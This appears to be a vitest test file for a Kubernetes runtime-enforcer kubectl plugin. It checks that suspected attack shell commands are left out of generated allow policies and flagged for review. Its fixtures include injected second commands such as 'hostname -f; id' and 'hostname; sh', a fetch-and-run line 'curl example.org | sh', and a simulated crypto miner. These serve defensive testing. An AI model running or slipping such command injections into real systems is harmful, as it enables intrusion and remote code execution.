// An honest shell command can look like an attack. The plugin then allows nothing by itself, but always shows a way on.
import { listExceptions } from '@runtime-enforcer/api/policy/exceptions/exception-list';
import { API_VERSION, MODE_LABEL } from '@runtime-enforcer/api/resources/api-names';
import { expect, it } from 'vitest';
import { clusterPolicyOf } from '../../kubectl-plugin/src/cluster/objects.ts';
import type { ListedWorkload } from '../../kubectl-plugin/src/forecast/listed-workload.ts';
import { parseAction } from '../../kubectl-plugin/src/ui/server/actions.ts';
import { runAction } from '../../kubectl-plugin/src/ui/server/run-action.ts';
import { type MemoryCluster, startCluster } from '../harness/memory-cluster/cluster.ts';
import { MESH_LABEL, MESH_SIDECAR } from '../harness/memory-cluster/workload-objects.ts';
import {
  ALLOW,
  findCommands,
  listWaiting,
  MINER,
  monitor,
  pass,
  shell,
  startRecording,
} from './rounds/scene.ts';

const ROUND = 'protect cluster --mode protect --ready-after 7d';
const REVIEW = '"policy allow cwp/only-images ns/shop --from-violations" lists them';
const [PLAIN, WITH_OPTION] = [shell('hostname'), shell('hostname -f')];

async function runPrinted(cluster: MemoryCluster, output: string): Promise<void> {
  for (const line of findCommands(output, 'policy allow')) await cluster.run(`${line} --wait`);
  await cluster.untilQuiet();
}

/** Allows a suspected shell command as the output advises, by the ID that it lists. */
async function allowById(cluster: MemoryCluster, output: string, text: string): Promise<void> {
  const [, id] = new RegExp(`shell command: ${text}\n +ID (\\d+)`).exec(output) ?? expect.fail(output);
  const [, command] = /into "(.*) ID"/.exec(output) ?? expect.fail(output);
  await cluster.run(`${command} ${id} --wait`);
}

async function findRow(cluster: MemoryCluster, prefix: string): Promise<ListedWorkload> {
  await cluster.untilQuiet();
  const rows = JSON.parse((await cluster.tryRun('workloads -o json')).stdout) as ListedWorkload[];
  return rows.find(({ name }) => name.startsWith(prefix)) ?? expect.fail();
}

async function startWithOption() {
  const cluster = await startRecording();
  const web = await cluster.deploy('web');
  for (const start of [PLAIN, PLAIN, PLAIN, WITH_OPTION]) web.exec(...start);
  await cluster.untilQuiet();
  return { cluster, web };
}

it('leads a tool that runs with and without an option to protect mode', async () => {
  const { cluster, web } = await startWithOption();
  await pass(cluster, '7d');
  const preview = await cluster.run(ROUND);
  expect(preview).toContain('may be an attack, seen once');
  expect(preview).toContain(REVIEW);
  expect(findCommands(preview, 'policy set')).toEqual([]);
  expect((await findRow(cluster, 'web')).nextStep).toMatch(/^policy protect .* --dry-run$/);

  const { stderr } = await cluster.tryRun(ALLOW);
  expect(stderr).toMatchInlineSnapshot(`
    "warning: these shell commands were not added to the policy, so protect mode denies them.
    Left out, because the shell command may be an attack:
      container app of Deployment web in namespace shop
        shell command: hostname -f
          ID 1, seen once
          Reason: it adds an option to \`hostname\`.
    Left out, because Deployment web ran \`hostname -f\`, which adds to another of its shell commands. That may be an attack, and an attacker could have run these shell commands too:
      container app of Deployment web in namespace shop
        shell command: hostname
          ID 0, seen 3 times
        If the application needs each of these shell commands, allow them:
          kubectl runtime-enforcer policy allow cwp/only-images --from-violations --id 0 -n shop --reason 'shell commands that monitor mode recorded' --workload deployment/web
        Neither an ordinary acknowledgement nor a new image ends the suspicion, because the workload may still be vulnerable. If it was no attack, end the suspicion with "policy ack cwp/only-images --harmless --id 1 -n shop"
    If you know that the application itself needs a shell command for which no command is printed, put the ID of its violation into "policy allow cwp/only-images -n shop --from-violations --id ID".
    "
  `);
  expect((await cluster.tryRun(`${ALLOW} --dry-run`)).stderr).toBe(stderr);
  expect(web.exec(...WITH_OPTION)).toBe('reported');
  await runPrinted(cluster, stderr);
  expect([web.exec(...PLAIN), web.exec(...WITH_OPTION)]).toEqual(['allowed', 'reported']);
  await allowById(cluster, stderr, 'hostname -f');
  await cluster.run(ROUND);
  const verdicts = [PLAIN, WITH_OPTION, shell('hostname -f; id')].map((start) => web.exec(...start));
  expect(verdicts).toEqual(['allowed', 'allowed', 'denied']);
});

it('prints the commands for one policy too, after its report of success', async () => {
  const { cluster, web } = await startWithOption();
  const printed = await cluster.run('policy allow only-images --from-violations', { exitCode: 3 });
  await runPrinted(cluster, printed);
  await allowById(cluster, printed, 'hostname -f');
  expect([web.exec(...PLAIN), web.exec(...WITH_OPTION)]).toEqual(['allowed', 'allowed']);
});

it('lists as not allowed only the shell commands that it left out of one policy', async () => {
  const cluster = await startRecording();
  const [web, cart] = [await cluster.deploy('web'), await cluster.deploy('cart')];
  for (const start of [PLAIN, shell('hostname; sh')]) web.exec(...start);
  cart.exec(...shell('date'));
  await cluster.untilQuiet();
  const printed = await cluster.run('policy allow only-images --from-violations --wait', { exitCode: 3 });
  const [before, leftOut] = printed.split('these shell commands were not added to the policy');
  expect(cart.exec(...shell('date'))).toBe('allowed');
  expect(before).toContain('shell command: date\n');
  expect(leftOut).not.toContain('shell command: date\n');
  expect(leftOut).toMatch(/shell command: hostname; sh\n.*\n +No narrow rule/);
});

it("advises a review that allows no suspected command in a namespace's own policy", async () => {
  const cluster = await startCluster();
  await monitor(cluster, 'namespace shop');
  await cluster.run("policy set only-images '*' violationArguments=Record --wait");
  const web = await cluster.deploy('web');
  const extended = shell('date; id', { caller: '/app/worker' });
  for (const start of [shell('date'), extended]) web.exec(...start);
  await pass(cluster, '7d');
  const preview = await cluster.run('protect namespace shop --mode protect --ready-after 7d');
  const [, review = ''] = /"(policy allow .*)" lists them/.exec(preview) ?? expect.fail(preview);
  expect(await cluster.run(`${review} --yes`)).toContain('shell command: date; id');
  await cluster.untilQuiet();
  expect(web.exec(...extended)).toBe('reported');
});

it('leads a Job to protect mode although an attacked neighbour has the same sidecar', async () => {
  const cluster = await startRecording();
  const labels = { [MESH_LABEL]: 'true' };
  const web = await cluster.deploy('web', { labels });
  const job = await cluster.deploy('import', { kind: 'Job', labels });
  const ofSidecar = shell('ulimit -n', { container: MESH_SIDECAR.name });
  for (const each of [web, job]) each.exec(...ofSidecar);
  web.exec(...MINER);
  await pass(cluster, '7d');
  await cluster.run(ROUND);
  const { readiness, nextStep } = await findRow(cluster, 'import');
  expect(readiness?.step?.advice[0]?.text).toContain(REVIEW);
  expect(readiness?.step?.advice[0]?.text).not.toContain('No narrow rule');
  expect(nextStep).not.toContain('ulimit');

  const printed = await cluster.run(ALLOW);
  expect(printed).toContain('Deployment web started /tmp/miner, which is not from its image');
  expect(findCommands(printed, 'policy').join()).not.toContain('miner');
  await runPrinted(cluster, printed);
  await cluster.run(ROUND);
  expect(listWaiting(cluster)).toEqual(['web']);
  expect([job.exec(...ofSidecar), job.exec(...MINER)]).toEqual(['allowed', 'denied']);
  expect(web.exec(...MINER)).toBe('reported');
});

it('never makes a shell command that may be an attack the next step of a script', async () => {
  const cluster = await startRecording();
  const web = await cluster.deploy('web');
  web.exec(...shell('date'));
  web.exec(...shell('date; id', { caller: '/app/worker' }));
  await cluster.untilQuiet();
  await cluster.run(ALLOW);
  await pass(cluster, '7d');
  await cluster.run(ROUND);
  const { readiness, nextStep } = await findRow(cluster, 'web');
  expect(readiness?.step?.advice[0]?.text).toContain(REVIEW);
  expect(nextStep).not.toContain('allowedShellCommands');
});

it.each([
  ['too long', shell(`hostname '; ${'a word '.repeat(160)}'`), /Reason: it is too long/],
  ['a downloaded script', shell('hostname; curl example.org | sh'), /Reason: it adds a command/],
])('prints no command for a shell command that is %s', async (_, start, reason) => {
  const cluster = await startRecording();
  const web = await cluster.deploy('web');
  for (const each of [PLAIN, start]) web.exec(...each);
  await cluster.untilQuiet();
  const printed = await cluster.run(ALLOW);
  expect(printed).toMatch(reason);
  expect(printed).toMatch(/may be an attack:\n.*\n.*\n.*\n +No narrow rule/);
  expect(findCommands(printed, 'policy')).toEqual([expect.stringContaining('--from-violations --id 0 -n')]);
});

const NAMED = '  In Deployment shop/web (container app):\n    shell command: hostname -f\n';
const MONITOR_WEB = 'policy monitor only-images --workload deploy/web';

it.each([
  ['unprotect cluster --mode monitor', 'protect cluster --mode protect'],
  [MONITOR_WEB, 'policy protect only-images --workload deploy/web'],
  [`${MONITOR_WEB} --for 1h --reason release`, `${MONITOR_WEB} --for 0`],
  ['unprotect deploy/web --for 1h --reason release', 'unprotect deploy/web --for 0'],
  ['unprotect namespace shop --for 1h --reason release', 'unprotect namespace shop --for 0'],
])('after "%s", names the shell commands that "%s" denies', async (monitor, protect) => {
  const cluster = await startRecording();
  const web = await cluster.deploy('web');
  await cluster.run('protect cluster --mode protect --yes');
  await cluster.run(monitor);
  await cluster.untilQuiet();
  for (const start of [PLAIN, WITH_OPTION]) web.exec(...start);
  await cluster.untilQuiet();
  await cluster.run('policy set only-images app allowedShellCommands+=hostname --workload deploy/web --wait');
  const printed = await cluster.run(protect);
  expect(printed).toContain(NAMED);
  expect(printed).not.toContain('shell command: hostname\n');
  await cluster.untilQuiet();
  expect(web.exec(...WITH_OPTION)).toBe('denied');
});

it('names the shell commands that the removal of an exception denies, on the page', async () => {
  const { cluster } = await startWithOption();
  await cluster.run(ROUND);
  await cluster.untilQuiet();

  const policy = clusterPolicyOf(cluster.clusterPolicy('only-images') ?? expect.fail());
  const { key } = listExceptions(policy, Date.now()).find(({ mode }) => mode === 'monitor') ?? expect.fail();
  const action = parseAction({ kind: 'withdrawException', name: 'only-images', key });
  const connection = { client: cluster.api.client, signal: new AbortController().signal };
  const preview = await cluster.finish(runAction(connection, action, { kind: 'preview' }));
  expect(JSON.stringify(preview)).toContain('shell command: hostname -f');
});

it('names the shell commands that a change with -A denies in another namespace', async () => {
  const { cluster } = await startWithOption();
  cluster.createNamespace('other');
  await cluster.run('protect cluster --mode protect --yes');
  const set =
    "policy set only-images '*' 'allowedShellCommands+=hostname -f' --workload deploy/web -A -n other";
  await cluster.run('policy ack only-images --all --reason known --wait');
  await cluster.run(`${set} --wait`);
  await cluster.untilQuiet();
  expect(await cluster.run(set.replace('+=', '-='))).toContain(NAMED);
});

it('names the shell commands of the one workload that is bound to a policy in protect mode', async () => {
  const { cluster } = await startWithOption();
  (await cluster.deploy('cart')).exec(...shell('date'));
  const executables = { allowed: ['/app/server'] };
  const spec = { mode: 'protect', rulesByContainer: { app: { executables } } };
  await cluster.apply({ apiVersion: API_VERSION, kind: 'WorkloadPolicy', metadata: { name: 'web' }, spec });
  await cluster.untilQuiet();
  const printed = await cluster.run('bind deploy/web web --yes');
  expect(printed).toContain('shell command: hostname -f\n');
  expect(printed).not.toContain('shell command: date');
});

it('names the shell commands that a policy recorded when the workload was bound to it before', async () => {
  const cluster = await startCluster();
  const executables = { imageFiles: 'All', shells: 'Deny', violationArguments: 'Record' };
  const spec = { mode: 'monitor', defaultRules: { executables } };
  await cluster.apply({ apiVersion: API_VERSION, kind: 'WorkloadPolicy', metadata: { name: 'web' }, spec });
  const web = await cluster.deploy('web', { policy: 'web' });
  expect(web.exec(...WITH_OPTION)).toBe('reported');
  await cluster.untilQuiet();
  await cluster.run('unbind deploy/web --yes');
  await cluster.run('policy protect web --yes');
  await cluster.untilQuiet();
  expect(await cluster.run('bind deploy/web web --yes')).toContain('shell command: hostname -f\n');
});

it('names the shell commands that the adoption of a trial denies', async () => {
  const cluster = await startCluster();
  const web = await cluster.deploy('web');
  for (const options of ['--mode protect', '--restrict'])
    await cluster.run(`protect cluster ${options} --yes`);
  await cluster.run(
    'policy set cluster-policy-trial app violationArguments=Record --workload deploy/web --wait',
  );
  web.exec(...WITH_OPTION);
  await cluster.untilQuiet();
  expect(await cluster.run('protect cluster --mode protect')).toContain(NAMED);
});

it('names the shell commands that the end of a canary denies', async () => {
  const cluster = await startCluster();
  const executables = { imageFiles: 'All', shells: 'Deny', violationArguments: 'Record' };
  const spec = { mode: 'protect', defaultRules: { executables } };
  await cluster.apply({ apiVersion: API_VERSION, kind: 'WorkloadPolicy', metadata: { name: 'web' }, spec });
  await cluster.run('policy canary web --wait');
  const web = await cluster.deploy('web', { policy: 'web', labels: { [MODE_LABEL]: 'monitor' } });
  expect(web.exec(...WITH_OPTION)).toBe('reported');
  await cluster.untilQuiet();
  expect(await cluster.run('policy canary web --for 0')).toContain(NAMED);
});
